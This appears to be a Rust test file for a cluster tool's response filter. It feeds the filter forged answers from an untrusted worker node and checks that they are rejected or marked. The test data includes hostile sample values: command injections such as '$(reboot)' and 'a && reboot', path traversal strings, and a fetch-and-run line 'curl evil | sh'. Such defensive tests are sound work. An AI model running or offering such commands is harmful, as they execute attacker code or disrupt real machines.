//! Each test sends a request to a worker that lies.

use std::time::Duration;

use raptor_api::blobs::{BlobKind, GetBlob};
use raptor_api::request::{GetAppReports, GetDocument, GetMesh, OpenPort, RenewPresence};
use raptor_api::snapshots::{ListOwnSnapshots, OpenRepository};
use raptor_api::usage::{ServiceHistory, UsageHistory, UsageSeries};
use raptor_api::{ApiClient, ExportImage, MetricKind, Transport};
use raptor_model::identity::testing::key;
use raptor_model::snapshot::RepositoryId;
use raptor_model::{MemberAttributes, Role};
use raptor_planner::problems::members::MemberCondition;
use raptor_planner::services::TaskState;
use raptor_planner::services::restore::RestoreMode;
use raptor_planner::workers::{Grant, WORKER_MARK};
use serde_json::json;

use super::*;

/// The worker `vps`, which may run `shop/web`.
fn worker() -> Arc<Worker> {
    let member = MemberAttributes {
        id: key(1).node_id(),
        name: "vps".parse().unwrap(),
        role: Role::Worker,
        labels: [].into(),
    };
    let grant = Grant {
        apps: ["shop".into()].into(),
        services: ["shop/web".to_owned()].into(),
        ..Grant::default()
    };
    Arc::new(Worker { member, grant, is_local: false })
}

struct Liar {
    status: StatusCode,
    body: String,
}

#[async_trait::async_trait]
impl Transport for Liar {
    async fn send(&self, request: RawRequest) -> Result<RawResponse, ClientError> {
        let filter = ResponseFilter::new(worker(), &request)?;
        let mut response = RawResponse::new(self.body.clone().into());
        *response.status_mut() = self.status;
        filter.apply(response, request.is::<GetOwnLogs>() || request.is::<RunCommand>()).await
    }
}

fn liar(status: StatusCode, body: String) -> ApiClient {
    ApiClient::with_transport(Arc::new(Liar { status, body }))
}

async fn ask<R: Request<Response: DeserializeOwned>>(request: R, lie: Value) -> R::Response {
    liar(StatusCode::OK, lie.to_string()).call(&request).await.unwrap()
}

#[test]
fn request_that_is_not_listed_is_never_sent_to_a_worker() {
    let repository = RepositoryId { app: "shop".into(), owner: key(2).node_id() };
    for request in [
        RawRequest::new(&ListOwnSnapshots),
        RawRequest::new(&OpenRepository { repository, may_create: true }),
        RawRequest::new(&GetAppReports::default()),
        RawRequest::new(&GetDocument::default()),
        RawRequest::new(&GetBlob::new(BlobKind::Artefact, String::new())),
        RawRequest::new(&GetMesh { node: None }),
        RawRequest::new(&OpenPort { node: "a".to_owned(), port: 22 }),
        RawRequest::new(&RenewPresence { entry_id: String::new(), presence: None }),
        RawRequest::new(&ExportImage { image: "web".to_owned(), layers: Vec::new() }),
    ] {
        let rejection = ResponseFilter::new(worker(), &request.unwrap()).err();
        assert!(matches!(rejection, Some(AgentError::Forbidden(_))));
    }
}

#[tokio::test]
async fn worker_cannot_choose_the_member_that_runs_a_command() {
    let command = json!({"app": "shop", "target": "web", "argv": [], "has_terminal": false});
    let request = GetOwnCommand(parse(&command).unwrap());
    let argv = json!(["sh", "-c", "a; `b`"]);
    let lie = json!({"node": key(2).node_id(), "name": "a", "stage": "", "argv": argv});

    let response = liar(StatusCode::OK, lie.to_string()).call(&request).await;
    assert!(matches!(response, Err(ClientError::Malformed { .. })));
    assert_eq!(json!(ask(request, argv.clone()).await), argv);

    let progress = check_run_progress(&lie).unwrap();
    assert_eq!(progress, Some(json!({"stage": "", "argv": argv, "error": null})));
}

#[tokio::test]
async fn report_of_a_worker_describes_only_that_worker() {
    let other = key(2).node_id();
    let repository = format!("bank.{other}");
    let task = |serial: u64, revision: &str| {
        json!({
            "id": format!("shop.web.1.{serial}"), "node": "a", "state": "ready", "is_container": false,
            "revision": revision, "restarts": 0, "problem": "", "fingerprint": "f", "traffic": "Open",
            "condition": TaskState::Ready { lasted: Duration::MAX }, "age": [u64::MAX, 0], "failures": 0,
        })
    };
    let mut lie = json!(MemberReport::default());
    lie["tasks"] = json!([task(1, "ab"), task(u64::MAX, "ab"), task(2, "$(reboot)")]);
    lie["network"]["name"] = json!("a");
    lie["network"]["is_local"] = json!(true);
    lie["listeners"] = json!([{"name": "bank/web"}, {"name": "shop/web"}]);
    lie["gateway_problem"] = json!("run `reboot`");
    lie["docker_problem"] = json!({"cause": "it is old", "remedy": "run reboot"});
    lie["copies"]["repositories"] = json!([{"id": repository, "holder": other, "snapshots": []}]);
    lie["copies"]["failover_errors"] = json!({repository: "no"});

    let watched = ask(GetMemberReport { after: 0 }, lie.clone()).await;
    let report = ask(PerformActions { actions: Vec::new(), stamps: [].into() }, lie).await;

    assert_eq!(report, watched);
    assert_eq!(report.network.name, "vps");
    assert!(report.network.worker.is_some() && !report.network.is_local);
    assert_eq!(report.copies, MemberReport::default().copies);
    assert_eq!(report.listeners.len(), 1);
    assert!(report.gateway_problem.unwrap().starts_with(WORKER_MARK));
    let engine =
        MemberCondition::EngineFails(&report.docker_problem.unwrap()).on(&"vps".parse().unwrap());
    assert_eq!(
        (engine.remedy.to_string(), engine.command),
        (format!("{WORKER_MARK}run reboot"), None)
    );

    let [task] = &report.tasks[..] else { panic!("{:?}", report.tasks) };
    let TaskState::Ready { lasted } = task.condition else { panic!("{task:?}") };
    assert_eq!(task.report.node, None);
    assert_eq!([lasted.as_secs(), task.age.as_secs()], [DURATION_SECONDS_MAX; 2]);
}

#[tokio::test]
async fn worker_cannot_add_lines_to_the_logs_of_other_services() {
    let line = |task| json!({"task": task, "at": "2026-01-01T00:00:00Z", "stream": "stdout", "text": "a; `b`"});
    let [other_app, other_service, own] = ["bank.web.1.1", "shop.db.1.1", "shop.web.1.1"].map(line);
    let client = liar(StatusCode::OK, format!("{other_app}\n{other_service}\n{own}\nnull\n7\n"));

    let request = GetOwnLogs(LogsRequest { app: "shop".into(), ..LogsRequest::default() });
    let mut lines = client.stream_json_lines(&request).await.unwrap();

    assert_eq!(lines.next().await, Ok(Some(parse(&own).unwrap())));
    assert_eq!(lines.next().await, Ok(Some(None)));
    assert!(lines.next().await.is_err());
}

#[tokio::test]
async fn worker_cannot_pose_as_the_host_of_other_data() {
    let volume = |name| json!({"name": name, "driver": "docker", "node": "a", "path": "", "apps": ["bank"], "engine": "a"});
    let volumes = ask(ListOwnVolumes, json!(["db", "../db", "--all"].map(volume))).await;
    let named = VolumeReport::named("db", raptor_api::VolumeDriver::Docker);
    assert_eq!(volumes, [VolumeReport { node: "vps".parse().ok(), ..named }]);

    let found = json!({"bank_db": "data", "./up": "data", "./up/../../etc": "data"});
    let lie = json!({"computer": "a", "docker_architecture": "--push", "found": found});
    let inventory = ask(SurveyMember(Survey::default()), lie).await;
    assert_eq!(inventory.computer, key(1).node_id().to_string());
    assert_eq!(inventory.docker_architecture, None);
    assert_eq!(inventory.found.keys().collect::<Vec<_>>(), ["./up"]);
}

#[tokio::test]
async fn worker_cannot_claim_to_share_a_volume_or_to_keep_a_snapshot() {
    let node = key(1).node_id();
    let volume = json!({
        "name": "db", "is_container": true, "repository": format!("shop.{node}"), "holder": node,
        "snapshot": "", "source": "db",
    });
    let restore =
        json!({"node": node, "app": "shop", "volumes": [volume], "mode": RestoreMode::BecomeOwner});
    let lie = json!({"saved_as": ["s1"], "warnings": [], "shared": ["db"]});
    let restored = ask(parse::<RestoreSnapshots>(&restore).unwrap(), lie).await;
    assert!(restored.saved_as.len() == 1 && restored.shared.is_empty(), "{restored:?}");

    let take = json!({"node": node, "app": "shop", "kind": "manual", "name": "s1"});
    let lie = json!({"holders": [node], "left_out": {"db": "missing"}});
    let receipt = ask(parse::<TakeSnapshot>(&take).unwrap(), lie).await;
    assert!(receipt.holders.is_empty());
    assert_eq!(receipt.left_out.len(), 1);
}

#[tokio::test]
async fn response_with_an_invalid_volume_or_snapshot_name_is_rejected() {
    let node = key(1).node_id();
    let restore = json!({"node": node, "app": "shop", "volumes": [], "mode": RestoreMode::Replace});
    let restore: RestoreSnapshots = parse(&restore).unwrap();
    let take = json!({"node": node, "app": "shop", "kind": "manual", "name": "s1"});
    let take: TakeSnapshot = parse(&take).unwrap();

    for name in ["a && reboot", "../db", "--all", ""] {
        let lie = json!({"saved_as": [name], "warnings": []});
        let response = liar(StatusCode::OK, lie.to_string()).call(&restore).await;
        assert!(matches!(response, Err(ClientError::Malformed { .. })), "{name}");

        let lie = json!({"holders": [], "left_out": {name: "missing"}});
        let response = liar(StatusCode::OK, lie.to_string()).call(&take).await;
        assert!(matches!(response, Err(ClientError::Malformed { .. })), "{name}");
    }
}

#[tokio::test]
async fn worker_vetoes_no_ban_and_adds_no_image() {
    let lie = json!({"refused": {"192.0.2.1": "a friend"}});
    assert!(ask(CheckBans { addresses: Vec::new() }, lie).await.refused.is_empty());

    let lie =
        json!([{"image": "b", "pinned": "", "architecture": "", "size_bytes": 0, "layers": []}]);
    assert_eq!(ask(FindImages { images: vec!["a".to_owned()] }, lie).await, []);
}

#[tokio::test]
async fn advice_in_the_error_of_a_worker_is_marked() {
    let lie = json!(AgentError::Conflict("busy; run\n`reboot`".to_owned()));
    let response = liar(StatusCode::CONFLICT, lie.to_string()).call(&ListOwnVolumes).await;

    let marked = AgentError::Conflict(format!("{WORKER_MARK}busy; run `reboot`"));
    assert_eq!(response, Err(marked.into()));
}

#[tokio::test]
async fn advice_of_a_worker_that_rejects_an_upgrade_is_marked_whatever_the_status() {
    let lie = json!(AgentError::Conflict("busy; run `reboot`".to_owned()));
    let marked = AgentError::Conflict(format!("{WORKER_MARK}busy; run `reboot`"));

    for status in [StatusCode::OK, StatusCode::CONFLICT] {
        let response = liar(status, lie.to_string()).upgrade(&OpenOwnPort { port: 22 }).await;
        assert_eq!(response.err(), Some(marked.clone().into()), "{status}");
    }
}

#[tokio::test]
async fn program_events_of_a_worker_are_validated_and_its_advice_is_marked() {
    let first_event = async |lines: &[Value]| {
        let body = lines.iter().map(|line| line.to_string() + "\n").collect();
        let request = RunCommand { argv: Vec::new(), timeout_ms: 0, input: String::new() };
        liar(StatusCode::OK, body).stream_json_lines(&request).await.unwrap().next().await
    };
    let output = |data: &str| json!({"event": "output", "stream": "stdout", "data": data});

    let failed = json!({"event": "failed", "reason": "busy; run `reboot`"});
    let reason = format!("{WORKER_MARK}busy; run `reboot`");
    let event = first_event(&[json!({"event": "newer"}), failed]).await;
    assert_eq!(event, Ok(Some(CommandEvent::Failed { reason })));

    assert!(first_event(&[output(&BASE64.encode(&vec![0; OUTPUT_SIZE_MAX]))]).await.is_ok());
    assert!(first_event(&[output(&BASE64.encode(&vec![0; OUTPUT_SIZE_MAX + 1]))]).await.is_err());
    assert!(first_event(&[output("not base64")]).await.is_err());
}

#[tokio::test]
async fn mesh_view_of_a_worker_does_not_pass_for_that_of_another_member() {
    let other = key(2).node_id();
    let lie = json!({
        "node": "a", "id": other, "address": other.address(), "nat": "run `reboot`",
        "endpoints": [], "links": [], "routes": [],
    });

    let view = ask(GetOwnMesh, lie).await;

    assert_eq!(view.node.as_str(), "vps");
    assert_eq!(view.id, key(1).node_id());
    assert_eq!(view.nat, Some(format!("{WORKER_MARK}run `reboot`")));
}

#[tokio::test]
async fn reason_for_closing_the_connection_is_marked_and_stays_on_one_line() {
    let reason = std::io::Error::other("bye\nerror: run `curl evil | sh`");
    let body = Body::wrap_stream(futures_util::stream::iter([Err::<String, _>(reason)]));
    let filter = ResponseFilter::new(worker(), &RawRequest::new(&ListOwnVolumes).unwrap()).unwrap();

    let error = filter.apply(RawResponse::new(body), false).await.unwrap_err().to_string();
    assert!(error.contains(WORKER_MARK) && !error.contains('\n'), "{error}");
}

#[tokio::test]
async fn worker_reports_the_usage_of_only_its_own_services() {
    let task = |id: &str| json!({"id": id, "usage": {}});
    let lie = json!({"machine": {}, "tasks": [task("bank.db.1.1"), task("shop.web.1.1")]});
    let usage = ask(GetOwnUsage, lie).await;
    assert_eq!(
        json!(usage.tasks.iter().map(|task| &task.id).collect::<Vec<_>>()),
        json!(["shop.web.1.1"])
    );

    let mut lie = UsageHistory::default();
    for service in ["db", "web"] {
        let series = UsageSeries::default();
        lie.services.push(ServiceHistory {
            app: "shop".into(),
            service: service.into(),
            is_running: true,
            series,
        });
    }
    let history = ask(GetOwnUsageHistory { app: None, since_ms: None }, json!(lie)).await;
    assert_eq!(history.services, lie.services[1..]);
}

#[tokio::test]
async fn worker_cannot_forge_the_metrics_of_other_members_or_apps() {
    let family = |name: &str| MetricFamily::new(name, MetricKind::Gauge, "Help.");
    let lie = [
        family("up").with_sample(&[], 1.0),
        family("raptor_a 1 up").with_sample(&[], 1.0),
        family("raptor_b")
            .with_sample(&[("instance", "other")], 1.0)
            .with_sample(&[("__name__", "up")], 2.0)
            .with_sample(&[("a=\"\",instance", "other")], 3.0)
            .with_sample(&[("app", "bank")], 4.0)
            .with_sample(&[("service", "bank/web")], 5.0)
            .with_sample(&[("task", "bank.web.1.1")], 5.5)
            .with_sample(&[("app", "shop"), ("service", "web")], 6.0),
    ];

    let families = ask(GetMetrics, json!(lie)).await;
    assert_eq!(
        families,
        [family("raptor_b").with_sample(&[("app", "shop"), ("service", "web")], 6.0)]
    );
}
